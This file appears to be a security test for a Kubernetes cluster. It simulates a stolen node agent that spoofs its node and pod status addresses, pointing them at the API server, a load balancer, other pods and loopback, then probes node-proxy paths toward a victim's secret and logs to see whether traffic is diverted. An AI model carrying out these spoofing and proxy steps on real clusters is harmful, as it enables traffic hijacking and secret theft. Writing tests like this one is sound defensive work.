// The stolen agent reports addresses of others as its own, or as its pod's.
import { setTimeout as delay } from 'node:timers/promises';
import { eventually } from '../../../harness/test-node.ts';
import { isSuccess, type Request } from '../caller.ts';
import { loopbackPort, markerName, victim, victimPods } from '../markers.ts';
import type { Activity, Rig } from '../rig.ts';
import { ownPod } from '../thief.ts';
import { loopbackAddresses } from '../values.ts';

const ports = [6443, 10250, loopbackPort];
/** The time that the other nodes get to act on a wrong address. */
const reactionMs = 1500;

/** Returns the ways to the victim's open pod and to the API, which must stay open. */
async function honestTraffic({ cluster }: Rig): Promise<Record<string, Request>> {
  const { spec, status } = await cluster.admin.get(`/api/v1/namespaces/${victim}/services/${markerName}`);
  const page = (host: string, port: number): Request => ({ path: '/', to: { host, port, protocol: 'http' } });
  return {
    "the API's address": { path: '/livez/ping', to: { host: cluster.apiAddress, port: 6443 } },
    "a load balancer's address": page(status.loadBalancer.ingress?.[0].ip ?? cluster.address, 8080),
    'a node port that leads to another node': page(cluster.server.namespace.address, spec.ports[0].nodePort),
    "the logs of another node's pod": { path: `/api/v1/namespaces/${victim}/pods/${victimPods.open}/log` },
  };
}

/** Asks, as a user of the stolen node, for the places of markers. */
async function visit({ cluster, thief }: Rig): Promise<void> {
  const node = `/api/v1/nodes/${cluster.stolen.name}`;
  const paths = [
    ...[`api/v1/namespaces/${victim}/secrets/${markerName}`, 'pods'].map((path) => `${node}/proxy/${path}`),
    ...[loopbackPort, 8080].flatMap((port) => [`${node}:${port}/proxy/`, `${ownPod.path}:${port}/proxy/`]),
    `${ownPod.path}/log`,
  ];
  await Promise.all(paths.map((path) => thief.visitor.send({ path, timeoutMs: reactionMs })));
}

export const reportAddresses: Activity = async (rig, step) => {
  const { cluster, findings, thief, markers } = rig;
  const { admin, server, agent, stolen } = cluster;
  const isOpen = async (request: Request): Promise<boolean> =>
    isSuccess(await admin.send({ ...request, timeoutMs: 2000 }));
  const traffic = await eventually('honest traffic flows', async () => {
    const ways = await honestTraffic(rig);
    for (const [name, request] of Object.entries(ways)) if (!(await isOpen(request))) throw new Error(`no ${name}`);
    return ways;
  });
  const others = {
    "the server's": server.namespace.address,
    "another agent's": agent.namespace.address,
    "the API's": cluster.apiAddress,
    "a load balancer's": traffic["a load balancer's address"].to!.host,
    "a guarded pod's": markers.pods[victimPods.guarded].status.podIP,
    "an open pod's": markers.pods[victimPods.open].status.podIP,
  };
  const claims = [
    ...step
      .deal('loopback', loopbackAddresses, 2)
      .map(({ item, turn }) => ({ whose: 'a loopback', address: item, turn })),
    ...step
      .deal('others', Object.entries(others), 2)
      .map(({ item: [whose, address], turn }) => ({ whose, address, turn })),
  ];
  const path = `/api/v1/nodes/${stolen.name}/status`;
  for (const { whose, address, turn } of claims) {
    const type = /[g-z]{2}/.test(address) ? 'Hostname' : step.random.pick(['InternalIP', 'InternalIP', 'ExternalIP']);
    const daemonEndpoints = { kubeletEndpoint: { Port: ports[turn % ports.length] } };
    const conditions = [{ type: 'Ready', status: 'True', lastHeartbeatTime: new Date().toISOString() }];
    const reports = [
      { path, body: { status: { addresses: [{ type, address }], daemonEndpoints, conditions } } },
      {
        path: `${ownPod.path}/status`,
        body: { status: { phase: 'Running', podIP: address, podIPs: [{ ip: address }] } },
      },
    ];
    for (const report of reports) {
      const answer = await thief.node.send({ method: 'PATCH', ...report });
      step.sent.push({ ...report, code: answer.code });
      findings.count('addresses were reported');
    }
    await Promise.all([visit(rig), delay(reactionMs)]);
    for (const [name, request] of Object.entries(traffic))
      await eventually(name, () => isOpen(request), rig.settleMs).catch(() =>
        findings.add('traffic diverted', `${name} fails when the agent reports ${whose} address`, reports),
      );
  }
  const { addresses, daemonEndpoints } = thief.status;
  await admin.must('PATCH', path, { status: { addresses, daemonEndpoints } });
  await admin.must('PATCH', `${ownPod.path}/status`, { status: { podIP: null, podIPs: null } });
};
